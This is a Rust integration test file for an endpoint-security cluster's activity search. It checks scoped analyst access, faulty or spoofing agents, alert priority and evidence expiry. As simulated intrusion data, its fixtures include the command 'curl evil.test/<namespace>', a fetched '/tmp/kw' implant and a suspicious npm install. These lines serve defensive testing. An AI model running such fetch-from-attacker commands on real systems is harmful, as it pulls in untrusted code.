//! Tests for storing and searching the process activity that agents report. They use simulated
//! agents and cover large fleets, hostile agents and scoped users.

#![expect(
    clippy::print_stdout,
    reason = "the large-fleet tests print their measurements"
)]

use std::future::poll_fn;
use std::pin::pin;
use std::time::{Duration, Instant};

use futures::future::join_all;
use futures::{StreamExt as _, stream};
use reqwest::{Client, StatusCode};
use serde_json::{Value, json};
use tiercel_alert::{Alert, ProcessSummary, Timestamp};
use tiercel_proto::v1::activity_ack::Outcome;
use tiercel_proto::v1::agent_response::Kind as Response;
use tiercel_proto::v1::journal_entry::Kind;
use tiercel_proto::v1::{self, OriginFields, forward_request, forward_response};
use tiercel_rest::IncidentDetails;
use tiercel_tls::ClientRole;
use tokio::runtime::{Builder, Runtime};
use tokio::task::spawn_blocking;

use crate::agent::{Agent, BatchResponse};
use crate::api::{client, serve};
use crate::harness::{Harness, run, wait_until};

/// A cluster with the API served on its first member.
struct Fleet {
    harness: Harness,
    url: String,
    admin: Client,
}

impl Fleet {
    async fn start(member_count: u64) -> Self {
        let mut harness = Harness::new(member_count);
        harness.has_history = true;
        harness.offline_after = Duration::from_hours(1);
        harness.start_all().await;
        Self {
            url: format!("{}/api/v1", serve(&harness, 1)),
            admin: client(&harness, ClientRole::Admin, "root"),
            harness,
        }
    }

    /// Connects `node-NUMBER` to a member, and returns the runtime that drives the connection.
    async fn connect_on_own_runtime(&self, member: u64, number: usize) -> (Agent, Runtime) {
        let runtime = Builder::new_multi_thread()
            .worker_threads(1)
            .enable_all()
            .build()
            .unwrap();
        let name = agent_name(number);
        let mut connect = pin!(Agent::connect(&self.harness, member, &name));
        let connected = poll_fn(|context| {
            let _entered = runtime.enter();
            connect.as_mut().poll(context)
        });

        let agent = connected.await.unwrap();
        agent.send_heartbeat().await;
        (agent, runtime)
    }

    /// Connects agents named `node-NUMBER` to the members round-robin, and waits until they are
    /// registered.
    async fn connect(&self, count: usize) -> Vec<Agent> {
        let members = self.harness.ids();
        let connect = async |number: usize| {
            let member = members[number % members.len()];
            let agent = Agent::connect(&self.harness, member, &agent_name(number))
                .await
                .unwrap();
            agent.send_heartbeat().await;
            agent
        };
        let agents = stream::iter(0..count)
            .map(connect)
            .buffered(16)
            .collect()
            .await;
        self.wait_for_agents(count).await;
        agents
    }

    async fn wait_for_agents(&self, count: usize) {
        let cluster = &self.harness.member(1).cluster;
        let are_registered = || {
            cluster
                .read(|state| state.agents().iter().count() == count)
                .then_some(())
        };
        wait_until("the agents to register", are_registered).await;
    }

    /// Creates a scoped analyst and returns a session cookie.
    async fn log_in_as_new_analyst(&self, name: &str, scope: &str) -> String {
        let mut user = json!({"name": name, "password": "correct horse battery"});
        let login = self.admin.post(format!("{}/session", self.url)).json(&user);
        (user["role"], user["scope"]) = ("analyst".into(), scope.into());
        let response = self
            .admin
            .post(format!("{}/users", self.url))
            .json(&user)
            .send()
            .await;
        response.unwrap().error_for_status().unwrap();

        let session = login.send().await.unwrap();
        let cookie = session.headers()["set-cookie"].to_str().unwrap();
        cookie.split(';').next().unwrap().to_owned()
    }

    /// Sends a request with the session cookie, or as an admin if the cookie is empty.
    async fn request(&self, cookie: &str, path: &str, body: Option<Value>) -> (StatusCode, Value) {
        let url = format!("{}{path}", self.url);
        let request = match body {
            Some(body) => self.admin.post(url).json(&body),
            None => self.admin.get(url),
        };
        let request = request
            .header("cookie", cookie)
            .header("sec-fetch-site", "same-origin");
        let response = request.send().await.unwrap();
        (response.status(), response.json().await.unwrap())
    }

    async fn search(&self, cookie: &str) -> (StatusCode, Value) {
        let body = json!({"text": "evil.test"});
        self.request(cookie, "/activity/search", Some(body)).await
    }
}

fn agent_name(number: usize) -> String {
    format!("node-{number:03}")
}

fn pod_origin(namespace: &str) -> OriginFields {
    let fields = [("k8s.ns.name", namespace), ("k8s.pod.name", "app-0")];
    OriginFields {
        fields: fields
            .map(|(name, value)| (name.into(), value.into()))
            .into(),
    }
}

fn exec_entry(number: u32, command_line: String) -> v1::JournalEntry {
    v1::JournalEntry {
        time_unix_micros: 1_700_000_000_000_000 + u64::from(number) * 1_000,
        kind: Kind::Exec.into(),
        pid: 1_000 + number,
        command_line,
        ..v1::JournalEntry::default()
    }
}

/// Returns a search result with one match in each namespace.
fn matches_in(namespaces: &[&str]) -> Response {
    let origins = namespaces.iter().map(|namespace| v1::OriginMatches {
        origin: Some(pod_origin(namespace)),
        entries: 1,
        first_unix_micros: u64::MAX,
        latest: Some(exec_entry(0, format!("curl evil.test/{namespace}"))),
    });
    Response::JournalMatches(v1::JournalMatches {
        origins: origins.collect(),
        searched_since_unix_micros: 1_700_000_000_000_000,
        ..v1::JournalMatches::default()
    })
}

/// Makes the agent send the same response to every request. A nonzero `id_offset` makes it use the
/// wrong request ID.
fn always_respond(mut agent: Agent, kind: Option<Response>, id_offset: u64) {
    tokio::spawn(async move {
        loop {
            match agent.next_message().await {
                Ok(forward_response::Kind::Request(request)) => {
                    let id = request.id + id_offset;
                    let kind = kind.clone();
                    let response = forward_request::Kind::Response(v1::AgentResponse { id, kind });
                    agent.send_message(response).await;
                }
                Err(error) if error != "timed out waiting for a response" => return,
                Ok(_) | Err(_) => {}
            }
        }
    });
}

/// Sends a warning about a process in `origin` as the agent's first alert, retrying while the
/// cluster defers it.
async fn send_warning(agent: &mut Agent, origin: &OriginFields) {
    let process = ProcessSummary {
        pid: 1,
        started_at: Timestamp(0),
        exe_path: "/bin/sh".into(),
        command_line: "sh".into(),
        user: "root".into(),
        tree: None,
    };
    let alert = Alert {
        fields: origin.to_alert("").fields,
        processes: vec![process],
        ..crate::agent::alert("Shell")
    };
    let item = v1::Item {
        kind: Some(v1::item::Kind::Alert((&alert).into())),
    };

    for _ in 0..100 {
        agent.submit_items(1, vec![item.clone()]).await;
        if agent.batch_response().await == BatchResponse::Ack(1) {
            return;
        }
        tokio::time::sleep(Duration::from_millis(500)).await;
    }
    panic!("the alert was deferred 100 times");
}

/// Sends activity, retrying like a real agent while the cluster defers it.
async fn send_activity(
    agent: &mut Agent,
    origin: &OriginFields,
    entries: Vec<v1::JournalEntry>,
) -> Outcome {
    let activity = v1::Activity {
        origin: Some(origin.clone()),
        entries,
        hostname: "node-000".to_owned(),
    };
    for _ in 0..100 {
        agent
            .send_message(forward_request::Kind::Activity(activity.clone()))
            .await;
        let outcome = loop {
            if let forward_response::Kind::ActivityAck(ack) = agent.next_message().await.unwrap() {
                break ack.outcome();
            }
        };
        if outcome != Outcome::Deferred {
            return outcome;
        }
        tokio::time::sleep(Duration::from_secs(2)).await;
    }
    Outcome::Deferred
}

#[test]
fn search_finishes_in_time_and_lists_missing_agents() {
    check_search(20);
}

#[test]
fn search_of_a_thousand_agents_finishes_in_time() {
    check_search(1_000);
}

fn check_search(count: usize) {
    run(async {
        let fleet = Fleet::start(3).await;
        let mut agents = fleet.connect(count).await.into_iter();

        // The first eight agents each fail in a different way. The hung agent never reads its
        // stream.
        let _hung = agents.next();
        agents.next().unwrap().shut_down().await;
        let processes = Response::Assessment(v1::Assessment::default());
        for (kind, id_offset) in [
            (Some(matches_in(&["shop"])), 7),
            (None, 0),
            (Some(processes), 0),
            (Some(matches_in(&["shop"; 2_000])), 0),
            (Some(Response::Error("x".repeat(50_000))), 0),
            (Some(Response::Error("journal is disabled".into())), 0),
        ] {
            always_respond(agents.next().unwrap(), kind, id_offset);
        }
        for (number, agent) in agents.enumerate() {
            let namespaces: &[&str] = if number < 3 { &["shop"] } else { &[] };
            always_respond(agent, Some(matches_in(namespaces)), 0);
        }

        let started = Instant::now();
        let (_, results) = fleet.search("").await;
        println!(
            "the search took {:.2?}: {}",
            started.elapsed(),
            results["summary"]
        );
        let searched = count - 8;
        assert_eq!(
            results["summary"],
            format!("found on 3 hosts; searched {searched} of {count} hosts back to Nov 14, 2023")
        );
        assert_eq!(results["complete"], false);

        let prefixes = [
            "the agent did not respond in time",
            "its agent has been stopped since",
            "the agent did not respond in time",
            "the agent's response is empty",
            "it sent an unexpected response",
            "the agent's response is too large",
            "xxx",
            "journal is disabled",
        ];
        for (number, prefix) in prefixes.into_iter().enumerate() {
            let missing = &results["missing"][number];
            let reason = missing["reason"].as_str().unwrap();
            assert_eq!(missing["hostname"], agent_name(number));
            assert!(
                reason.starts_with(prefix) && reason.len() < 300,
                "{missing}"
            );
        }
    });
}

#[test]
fn scoped_user_sees_nothing_out_of_scope() {
    run(async {
        let fleet = Fleet::start(1).await;
        let mut agents = fleet.connect(3).await;

        // The workload has pods on two hosts, so its incident contains activity from both.
        for (number, agent) in agents.iter_mut().enumerate().take(2) {
            send_warning(agent, &pod_origin("shop")).await;
            let entries = vec![exec_entry(0, format!("typed on {}", agent_name(number)))];
            assert_eq!(
                send_activity(agent, &pod_origin("shop"), entries).await,
                Outcome::Stored
            );
        }
        let (_, list) = fleet.request("", "/incidents?rule=Shell", None).await;
        let incident = format!(
            "/incidents/{}",
            list["incidents"][0]["id"].as_str().unwrap()
        );

        let responses = [
            matches_in(&["shop", "bank"]),
            matches_in(&["bank"]),
            Response::Error("no".into()),
        ];
        for (agent, response) in agents.into_iter().zip(responses) {
            always_respond(agent, Some(response), 0);
        }

        // A host scope shows everything on the matching hosts and nothing else.
        let host_scoped = fleet
            .log_in_as_new_analyst("host", "hostname = node-000")
            .await;
        let (_, results) = fleet.search(&host_scoped).await;
        let (_, details) = fleet.request(&host_scoped, &incident, None).await;
        let (_, running) = fleet
            .request(&host_scoped, &format!("{incident}/assessment"), None)
            .await;
        let visible = format!("{results} {details} {running}");
        assert!(
            visible.contains("found on 1 host; searched 1 of 1 host")
                && visible.contains("typed on node-000")
        );
        assert!(
            !visible.contains("node-001") && !visible.contains("node-002"),
            "{visible}"
        );

        // A namespace scope doesn't even reveal which other hosts exist.
        let namespace_scoped = fleet
            .log_in_as_new_analyst("namespace", "k8s.ns.name = shop")
            .await;
        let (_, results) = fleet.search(&namespace_scoped).await;
        assert_eq!(
            results["summary"],
            "found on 1 host in your scope; other searched hosts are not shown"
        );
        for hidden in ["bank", "node-001", "node-002"] {
            assert!(!results.to_string().contains(hidden), "{results}");
        }

        // Activity has no `user.name` field, so this negated scope would match everything. Access
        // must be denied instead.
        let user_scoped = fleet
            .log_in_as_new_analyst("user", "not user.name = root")
            .await;
        assert_eq!(fleet.search(&user_scoped).await.0, StatusCode::FORBIDDEN);
        let (_, details) = fleet.request(&user_scoped, &incident, None).await;
        assert!(!details.to_string().contains("typed on"), "{details}");
        assert!(
            details["activity"]["gaps"]
                .to_string()
                .contains("your scope uses `user.name`")
        );
    });
}

#[test]
fn scoped_user_sees_only_a_count_of_other_processes() {
    run(async {
        let fleet = Fleet::start(1).await;
        let mut agent = fleet.connect(1).await.remove(0);
        send_warning(&mut agent, &pod_origin("shop")).await;
        let others = [(2, "shop"), (3, "bank")].map(|(pid, namespace)| v1::RunningProcess {
            pid,
            command_line: format!("serve {namespace}"),
            origin: Some(pod_origin(namespace)),
            ..v1::RunningProcess::default()
        });
        let assessment = v1::Assessment {
            others: others.into(),
            ..v1::Assessment::default()
        };
        always_respond(agent, Some(Response::Assessment(assessment)), 0);

        let user = fleet
            .log_in_as_new_analyst("sam", "k8s.ns.name = shop")
            .await;
        let (_, list) = fleet.request(&user, "/incidents?rule=Shell", None).await;
        let id = list["incidents"][0]["id"].as_str().unwrap();
        let (_, assessment) = fleet
            .request(&user, &format!("/incidents/{id}/assessment"), None)
            .await;

        assert_eq!(assessment["others"][0]["command"], "serve shop");
        assert_eq!(
            assessment["gaps"][0],
            "Outside your scope on node-000: 1 other new process."
        );
        assert!(!assessment.to_string().contains("bank"), "{assessment}");
    });
}

#[test]
fn cluster_scope_hides_the_same_node_and_workload_elsewhere() {
    run(async {
        let fleet = Fleet::start(1).await;
        for name in ["node@staging", "node@prod"] {
            let mut agent = Agent::connect(&fleet.harness, 1, name).await.unwrap();
            agent.send_heartbeat().await;
            send_warning(&mut agent, &pod_origin("shop")).await;
            let entries = vec![exec_entry(0, format!("typed on {name}"))];
            let outcome = send_activity(&mut agent, &pod_origin("shop"), entries).await;
            assert_eq!(outcome, Outcome::Stored);
            always_respond(agent, Some(matches_in(&["shop"])), 0);
        }
        fleet.wait_for_agents(2).await;

        let user = fleet
            .log_in_as_new_analyst("sam", "k8s.cluster.name = staging")
            .await;
        let (_, list) = fleet.request(&user, "/incidents?rule=Shell", None).await;
        let id = list["incidents"][0]["id"].as_str().unwrap();
        let (_, details) = fleet
            .request(&user, &format!("/incidents/{id}"), None)
            .await;
        let (_, results) = fleet.search(&user).await;

        let visible = format!("{list} {details} {results}");
        for expected in [
            "typed on node@staging",
            "found on 1 host; searched 1 of 1 host",
        ] {
            assert!(visible.contains(expected), "{visible}");
        }
        assert!(!visible.contains("prod"), "{visible}");
    });
}

/// Returns the activity of a pod that starts, is probed, and then runs a program with this hash.
fn pod_activity(pod: &str, first_pid: u32, implant_hash: &str) -> Vec<v1::JournalEntry> {
    use v1::Relation::{Descendant, Probe, Runtime};
    let steps = [
        (0, Runtime, Kind::Exec, "/pause"),
        (1, Probe, Kind::Exec, "/app/health"),
        (2, Runtime, Kind::Write, "/etc/resolv.conf"),
        (2, Descendant, Kind::Exec, "/app/fetch"),
        (2, Descendant, Kind::Write, "/tmp/kw"),
        (3, Descendant, Kind::Exec, "/tmp/kw"),
    ];

    let mut entries = Vec::new();
    for (number, (process, relation, kind, path)) in (first_pid..).zip(steps) {
        let is_installed = path != "/tmp/kw";
        let hash = if is_installed { "0" } else { implant_hash };
        entries.push(v1::JournalEntry {
            pid: first_pid + process,
            kind: kind.into(),
            relation: relation.into(),
            exe_path: path.into(),
            exe_sha256: hash.repeat(64),
            is_installed,
            target: path.into(),
            container: Some(v1::Container {
                pod_name: pod.into(),
                ..Default::default()
            }),
            ..exec_entry(number, path.into())
        });
    }
    entries
}

#[test]
fn replicas_stay_apart_and_only_planted_programs_relate_workloads() {
    run(async {
        let fleet = Fleet::start(1).await;
        let mut agents = fleet.connect(3).await;
        for (agent, (namespace, hash)) in
            agents
                .iter_mut()
                .zip([("shop", "a"), ("bank", "a"), ("wiki", "b")])
        {
            let entries = [
                pod_activity("app-0", 10, hash),
                pod_activity("app-1", 20, hash),
            ];
            send_warning(agent, &pod_origin(namespace)).await;
            send_activity(agent, &pod_origin(namespace), entries.concat()).await;
        }
        let (_, list) = fleet
            .request("", "/incidents?condition=k8s.ns.name=shop", None)
            .await;
        let path = format!(
            "/incidents/{}",
            list["incidents"][0]["id"].as_str().unwrap()
        );
        let (_, details) = fleet.request("", &path, None).await;
        let IncidentDetails {
            incident,
            mut activity,
            mut related,
            ..
        } = serde_json::from_value(details).unwrap();

        activity
            .commands
            .retain(|command| !command.is_background() && command.findings.is_empty());
        let commands = activity.commands.into_iter().map(|command| {
            let pod = command.container.unwrap().pod;
            format!("{pod} {} > {}", command.command, command.written.join(" "))
        });
        assert_eq!(
            Vec::from_iter(commands),
            [
                "app-0 /app/fetch > /tmp/kw",
                "app-0 /tmp/kw > ",
                "app-1 /app/fetch > /tmp/kw",
                "app-1 /tmp/kw > "
            ]
        );

        // The agents don't answer, so the files come from the stored activity.
        let (_, assessment) = fleet.request("", &format!("{path}/assessment"), None).await;
        let tiercel_rest::Assessment { effects, .. } = serde_json::from_value(assessment).unwrap();
        // The other workloads are in the same group, so their hosts are listed too.
        let files = effects
            .into_iter()
            .filter(|file| incident.hostnames.contains(&file.hostname))
            .filter_map(|file| Some(format!("{} {}", file.container?.pod, file.target)));
        assert_eq!(Vec::from_iter(files), ["app-0 /tmp/kw", "app-1 /tmp/kw"]);

        activity.indicators.retain(|indicator| !indicator.routine);
        assert_eq!(
            Vec::from_iter(activity.indicators.iter().map(|file| &*file.source)),
            ["/tmp/kw"]
        );
        related.retain(|other| other.relation.as_str() == "same_indicator");
        assert_eq!(
            Vec::from_iter(related.iter().map(|other| &*other.incident.name)),
            ["bank/app"]
        );
    });
}

#[test]
fn hits_are_read_and_flagged_only_within_scope() {
    run(async {
        let fleet = Fleet::start(1).await;
        let mut agent = fleet.connect(1).await.remove(0);
        let entry = exec_entry(0, "npm install pad-1.0.1.tgz".to_owned());
        let hit = json!({"hostname": "node-000", "entry": entry.id().unwrap().to_string()});
        send_warning(&mut agent, &pod_origin("bank")).await;
        send_activity(&mut agent, &pod_origin("bank"), vec![entry.clone()]).await;
        let excerpt = v1::JournalExcerpt {
            origin: Some(pod_origin("bank")),
            entries: vec![entry],
            ..Default::default()
        };
        always_respond(agent, Some(Response::JournalExcerpt(excerpt)), 0);

        let (_, list) = fleet.request("", "/incidents?rule=Shell", None).await;
        let incident = list["incidents"][0]["id"].as_str().unwrap();
        let term = json!({"text": "pad-1.0.1"});
        let post = async |cookie: &str, path: &str, body: &Value| {
            let path = format!("/activity/{path}");
            fleet.request(cookie, &path, Some(body.clone())).await
        };

        let bank = fleet
            .log_in_as_new_analyst("bank", "k8s.ns.name = bank")
            .await;
        let (_, found) = post(&bank, "search/incidents", &term).await;
        assert_eq!(found["matches"][0]["incident"], incident, "{found}");
        let (_, excerpt) = post(&bank, "excerpt", &hit).await;
        assert_eq!(excerpt["hit"]["incident"], incident, "{excerpt}");

        // An entry outside the scope looks like an entry on a host that doesn't exist.
        let shop = fleet
            .log_in_as_new_analyst("shop", "k8s.ns.name = shop")
            .await;
        let (_, found) = post(&shop, "search/incidents", &term).await;
        assert_eq!(found["matches"], json!([]));
        let absent = json!({"hostname": "absent", "entry": hit["entry"]});
        for path in ["excerpt", "flag"] {
            let response = post(&shop, path, &hit).await;
            assert_eq!(response.0, StatusCode::NOT_FOUND);
            assert_eq!(response, post(&shop, path, &absent).await);
        }
    });
}

#[test]
fn activity_needs_own_incident_and_is_not_counted_as_an_alert() {
    run(async {
        let fleet = Fleet::start(1).await;
        let [mut victim, mut attacker] = fleet.connect(2).await.try_into().ok().unwrap();
        let entries = || vec![exec_entry(0, "forged".to_owned())];
        let host = OriginFields::default();
        assert_eq!(
            send_activity(&mut victim, &pod_origin("shop"), entries()).await,
            Outcome::NoIncident
        );

        // The attacker spoofs the victim's workload and hostname.
        send_warning(&mut victim, &pod_origin("shop")).await;
        let cluster = &fleet.harness.member(1).cluster;
        let before = cluster.read(|state| state.counters().clone());
        assert_eq!(
            send_activity(&mut attacker, &pod_origin("shop"), entries()).await,
            Outcome::NoIncident
        );
        assert_eq!(
            send_activity(&mut attacker, &host, entries()).await,
            Outcome::NoIncident
        );

        assert_eq!(
            send_activity(&mut victim, &pod_origin("shop"), entries()).await,
            Outcome::Stored
        );
        let after = cluster.read(|state| state.counters().clone());
        assert_eq!(
            (after.activity, after.accepted, after.routed),
            (1, before.accepted, before.routed)
        );

        let history = fleet.harness.member(1).history.clone().unwrap();
        assert!(tiercel_state::AlertSink::flush(&*history));
        assert_eq!(history.stats().totals.alerts, before.accepted);
    });
}

/// Each node sends the maximum backlog of 600 journal entries in four messages, while one
/// additional node sends a steady stream of alerts. Timings are printed but not asserted.
#[test]
fn alerts_overtake_activity_from_a_thousand_incidents() {
    const NODES: usize = 1_000;
    const MESSAGES: u32 = 4;

    run(async {
        let fleet = Fleet::start(3).await;
        let mut agents = fleet.connect(NODES).await;
        // On this thread, an alert would wait for the other agents before it was even sent.
        let (mut alerting_agent, runtime) = fleet.connect_on_own_runtime(2, NODES).await;
        let host = OriginFields::default();
        stream::iter(&mut agents)
            .for_each_concurrent(64, |agent| send_warning(agent, &host))
            .await;

        let send_backlog = async |agent: &mut Agent| {
            for message in 0..MESSAGES {
                let numbers = message * 150..(message + 1) * 150;
                let command = |number| {
                    format!(
                        "tar -czf /tmp/{:x}.tgz {}",
                        rand::random::<u64>(),
                        "dir/".repeat(number % 60)
                    )
                };
                let entries = numbers.map(|number| exec_entry(number, command(number as usize)));
                assert_eq!(
                    send_activity(agent, &host, entries.collect()).await,
                    Outcome::Stored
                );
            }
        };
        let cluster = fleet.harness.member(1).cluster.clone();
        let stored = move || cluster.read(|state| state.counters().activity);
        let total = NODES as u64 * u64::from(MESSAGES);

        // For each alert, record the ack latency and the number of activity messages stored while
        // it waited.
        let send_alerts = move || async move {
            let mut waits = Vec::new();
            while stored() < total {
                let (sequence, before, sent_at) =
                    (waits.len() as u64 + 1, stored(), Instant::now());
                if alerting_agent.send(sequence, &["Miner"]).await == BatchResponse::Ack(sequence) {
                    waits.push((sent_at.elapsed(), stored() - before));
                }
                tokio::time::sleep(Duration::from_millis(50)).await;
            }
            waits
        };
        let started = Instant::now();
        let alerts = spawn_blocking(move || runtime.block_on(send_alerts()));
        join_all(agents.iter_mut().map(send_backlog)).await;
        let mut waits = alerts.await.unwrap();

        waits.sort_unstable();
        let messages_ahead_max = waits.iter().map(|(_, messages)| *messages).max().unwrap();
        println!(
            "{total} messages in {:.1?}; {} concurrent alerts with ack latency {:.1?} median, \
             {:.1?} max; at most {messages_ahead_max} messages stored ahead of an alert",
            started.elapsed(),
            waits.len(),
            waits[waits.len() / 2].0,
            waits[waits.len() - 1].0,
        );

        // With FIFO ordering, an alert would wait behind about one activity message per node.
        assert!(
            messages_ahead_max < NODES as u64 / 2,
            "{messages_ahead_max}"
        );
    });
}

#[test]
fn removed_evidence_is_reported() {
    run(async {
        let fleet = Fleet::start(1).await;
        let mut agent = fleet.connect(1).await.remove(0);
        let origin = pod_origin("shop");
        send_warning(&mut agent, &origin).await;
        send_activity(&mut agent, &origin, vec![exec_entry(0, "id".to_owned())]).await;

        let analyst = fleet
            .log_in_as_new_analyst("ada", "hostname = node-000")
            .await;
        let (_, list) = fleet.request(&analyst, "/incidents", None).await;
        let page = format!(
            "/incidents/{}",
            list["incidents"][0]["id"].as_str().unwrap()
        );
        let check = async |is_complete: bool| {
            let (_, scoped) = fleet.request(&analyst, "/incidents", None).await;
            let (_, filtered) = fleet
                .request("", "/incidents?condition=rule%3DOther", None)
                .await;
            let (_, details) = fleet.request("", &page, None).await;
            let gaps = details["activity"]["gaps"].to_string();
            assert_eq!(scoped["complete"], is_complete);
            assert_eq!(filtered["complete"], is_complete);
            assert_eq!(details["missing"].is_null(), is_complete);
            assert_ne!(gaps.contains("retention"), is_complete, "{gaps}");
        };
        check(true).await;

        // The harness sets no holds, so everything expires.
        let member = fleet.harness.member(1);
        let history = member.history.as_ref().unwrap();
        history.set_time(member.cluster.now().plus(Duration::from_hours(33 * 24)));
        assert!(tiercel_state::AlertSink::flush(&**history));
        check(false).await;
    });
}
